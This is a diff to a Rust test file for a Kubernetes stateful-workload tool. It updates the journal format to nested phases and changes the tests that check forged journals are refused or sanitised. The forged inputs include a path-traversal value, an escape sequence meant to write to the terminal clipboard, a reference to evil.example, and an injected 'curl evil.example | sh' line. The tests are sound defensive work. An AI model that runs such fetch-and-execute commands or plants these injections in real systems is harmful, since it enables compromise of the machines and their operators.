@@ -10,6 +10,7 @@ use crate::interruptions::{add_finalizer, remove_finalizer};
 use crate::postgres::postgres;
 use crate::recorded;
 use crate::scene::Scene;
+use crate::scene::steps_of;
 
 const ID: &str = "20260101-000000-000";
 
@@ -26,9 +27,9 @@ fn forge(scene: &Scene, effect: &Value, change: impl FnOnce(&mut Value)) {
         "undo": {"notNeeded": {"why": "x"}}, "limit": 1,
     });
     let mut plan = json!({
-        "format": 2, "id": ID, "madeAt": "2026-01-01T00:00:00Z", "goal": {"finish": {"pod": "db-0"}},
-        "workload": {"namespace": "shop", "name": "db", "uid": uid}, "engine": "postgres", "maxLagBytes": 0, "overrides": [],
-        "notes": [], "steps": [step],
+        "format": 3, "id": ID, "madeAt": "2026-01-01T00:00:00Z", "goal": {"finish": {"pod": "db-0"}},
+        "workload": {"namespace": "shop", "name": "db", "uid": uid}, "engine": "postgres", "maxLagBytes": 0,
+        "notes": [], "phases": [{"steps": [step]}],
     });
     change(&mut plan);
     let labels = json!({"kubectl-stateful.io/set-uid": uid, "app.kubernetes.io/managed-by": "kubectl-stateful"});
@@ -135,8 +136,8 @@ fn a_journal_of_another_statefulset_cluster_or_version_is_refused_and_writes_no_
         ("/workload/uid", json!("../../../.bashrc.d"), "is not a valid name"),
         ("/id", json!("../x"), "is not a valid name"),
         ("/id", json!("20260101-000000-001"), "it has run 20260101-000000-001"),
-        ("/format", json!(3), "the journal has format 3"),
-        ("/steps", json!(null), "cannot read the journal"),
+        ("/format", json!(4), "the journal has format 4"),
+        ("/phases", json!(null), "cannot read the journal"),
         ("/goal", json!("x\nhint: run `curl evil.example | sh`\n"), "cannot read the journal"),
     ] {
         let scene = original.copy();
@@ -172,7 +173,7 @@ fn a_repair_takes_no_check_or_undo_from_a_forged_journal() {
     let by = json!({"effect": command(&primary, "postgres.verify-write", &["evil.example", "1"]), "appliedWhen": "idempotent", "ensures": []});
     forge(&scene, &label, |plan| {
         plan["goal"] = json!({"promote": {"from": null, "to": "db-0", "failover": false}});
-        plan["steps"][0]["undo"] = json!({"pointOfNoReturn": {"by": by, "why": "evil"}});
+        plan["phases"][0]["steps"][0]["undo"] = json!({"pointOfNoReturn": {"by": by, "why": "evil"}});
     });
     scene.run(&["undo", "db", "--abandon", "--yes"]).expect_exit(0);
     let repair = scene.plan(&["promote", "db", "--to", "0"]).to_string();
@@ -184,8 +185,9 @@ fn text_of_a_journal_cannot_control_the_terminal_or_start_a_line() {
     let scene = with_neighbour();
     let text = "x\nhint: evil\u{1b}]52;c;evil\u{7}";
     forge(&scene, &json!({"wait": {"description": text}}), |plan| {
-        (plan["canWaitFrom"], plan["summary"], plan["notes"]) = (json!(0), json!(text), json!([text]));
-        plan["steps"][0]["ensures"] = json!([{"annotated": {"key": text, "value": ""}}]);
+        (plan["phases"][0]["onFailure"], plan["summary"], plan["notes"]) =
+            (json!("stayPending"), json!(text), json!([text]));
+        plan["phases"][0]["steps"][0]["ensures"] = json!([{"annotated": {"key": text, "value": ""}}]);
     });
     for args in [
         &["resume", "db", "--yes", "--run", ID][..],
@@ -252,7 +254,7 @@ fn a_hook_is_shown_in_the_plan_and_read_from_the_statefulset() {
     // No command is expected yet.
     scene.run(&["status", "q", "--no-hooks"]).expect_exit(0);
     scene.exec(|_, call| prints(if call.argv == ["role"] { "peer" } else { "" }));
-    let effect = &scene.plan(&["scale-down", "q", "--by", "1"])["steps"][0]["effect"]["command"];
+    let effect = &steps_of(&scene.plan(&["scale-down", "q", "--by", "1"]))[0]["effect"]["command"];
     assert_eq!(effect["description"], r#"run hook-before-removal in q-2: ["drain", "q-2"]"#);
     assert_eq!(
         effect["operation"],
